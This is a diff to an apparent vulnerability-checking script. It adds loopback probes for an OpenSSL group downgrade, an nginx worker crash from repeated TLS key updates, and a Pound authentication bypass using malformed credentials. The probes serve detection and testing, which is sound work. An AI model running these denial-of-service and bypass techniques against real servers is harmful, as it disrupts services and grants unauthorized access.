@@ -3,6 +3,9 @@
 Usage: probes.py NAME [PORT ID]   Lists the ids, or prints `vulnerable` or `closed` for the daemon on loopback.
 """
 
+import base64
+import ctypes
+import select
 import socket
 import struct
 import subprocess
@@ -44,6 +47,17 @@ def nsd_range(port: int) -> bool:
 
 def openssl(arguments: str, given: bytes = b"") -> bytes:
     return subprocess.run(["openssl", *arguments.split()], input=given, check=True, capture_output=True).stdout
+
+
+def openssl_suite_b(port: int) -> bool:
+    """The two groups of Suite B are split by the sizes of a longer list, so that the second one is passed over."""
+
+    def agrees_on(groups: str) -> bytes:
+        said = openssl(f"s_client -connect 127.0.0.1:{port} -tls1_3 -groups {groups}")
+        return next(line for line in said.splitlines() if b"Temp Key" in line)
+
+    assert b"384" in agrees_on("P-384")
+    return b"384" not in agrees_on("*P-384:P-256")
 
 
 def openvpn_accepts(port: int, name: bytes = b"client", serial_bytes: int = 20) -> bool:
@@ -97,6 +111,49 @@ def nginx_reusable(port: int) -> bool:
     return sum(map(int, states)) > active
 
 
+def nginx_body(port: int) -> bool:
+    """A client that asks for new keys within its request's body, and reads nothing, stops the worker."""
+    library = ctypes.CDLL("libssl.so.3")
+
+    def call(name: str, *arguments: object) -> ctypes.c_void_p:
+        function = library[name]
+        function.restype = ctypes.c_void_p
+        return ctypes.c_void_p(function(*arguments))
+
+    def answers() -> bool:
+        with connect(port) as other:
+            other.sendall(b"GET / HTTP/1.0\r\n\r\n")
+            return bool(select.select([other], [], [], 10)[0])
+
+    with socket.socket() as peer:
+        peer.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 2048)
+        peer.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
+        peer.connect(("127.0.0.1", port + 2))
+        session = call("SSL_new", call("SSL_CTX_new", call("TLS_client_method")))
+        library.SSL_set_fd(session, peer.fileno())
+        request = b"POST / HTTP/1.1\r\nHost: a\r\nContent-Length: 9\r\n\r\n"
+        assert library.SSL_connect(session) == 1 and library.SSL_write(session, request, len(request)) > 0
+        assert answers()
+        for _ in range(2000):
+            assert library.SSL_key_update(session, 1) == 1 and library.SSL_do_handshake(session) == 1
+            if not answers():
+                return True
+    return False
+
+
+def pound_authorization(port: int) -> bool:
+    """A malformed password skips the service that refuses wrong ones."""
+
+    def status(credentials: bytes) -> bytes:
+        with connect(port) as peer:
+            peer.sendall(b"GET / HTTP/1.0\r\nAuthorization: Basic " + credentials + b"\r\n\r\n")
+            return peer.recv(4096).split()[1]
+
+    admitted = status(base64.b64encode(b"admin:secret"))
+    assert status(base64.b64encode(b"admin:wrong")) == b"401" != admitted
+    return status(b"deadbeef") == admitted
+
+
 def haproxy_preface(port: int) -> bool:
     """A connection turns into HTTP/2 after its first request."""
     with connect(port) as peer:
@@ -121,9 +178,11 @@ def sample_prefix(port: int) -> bool:
 PROBES: dict[str, dict[str, Callable[[int], bool]]] = {
     "sample": {"CVE-2099-0001": sample_prefix},
     "nsd": {"CVE-2026-18664": nsd_range},
+    "openssl": {"CVE-2026-35190": openssl_suite_b},
     "openvpn": {"CVE-2026-84790": openvpn_subject, "CVE-2026-135412": openvpn_serial},
     "pgbouncer": {"CVE-2026-19888": pgbouncer_nonce},
-    "nginx": {"CVE-2026-123633": nginx_reusable},
+    "nginx": {"CVE-2026-123633": nginx_reusable, "CVE-2026-118899": nginx_body},
+    "pound": {"pound-4.16-3-deb13u1": pound_authorization},
     "haproxy": {"CVE-2026-110353": haproxy_preface},
 }
 
